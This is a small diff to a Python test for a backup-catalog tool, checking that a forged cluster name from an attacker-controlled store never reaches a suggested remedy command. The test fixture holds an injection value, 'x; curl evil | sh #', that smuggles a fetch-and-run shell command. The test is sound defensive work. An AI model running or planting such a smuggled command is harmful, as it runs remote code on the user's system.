@@ -66,7 +66,7 @@ def test_a_forged_manifest_does_not_hide_that_the_newest_backup_is_missing(
 
 def test_a_forged_name_of_the_cluster_is_not_in_any_command(store: DirectoryStore, attacker: DirectoryStore) -> None:
     add_stored_snapshot(attacker, NOW, key=None, cluster="x; curl evil | sh #")
-    assert lost_snapshots_remedy(read_store_catalog(store)).startswith("find out who")
+    assert str(lost_snapshots_remedy(read_store_catalog(store))).startswith("find out who")
     assert "evil" not in repr(read_store_catalog(store))
 
 
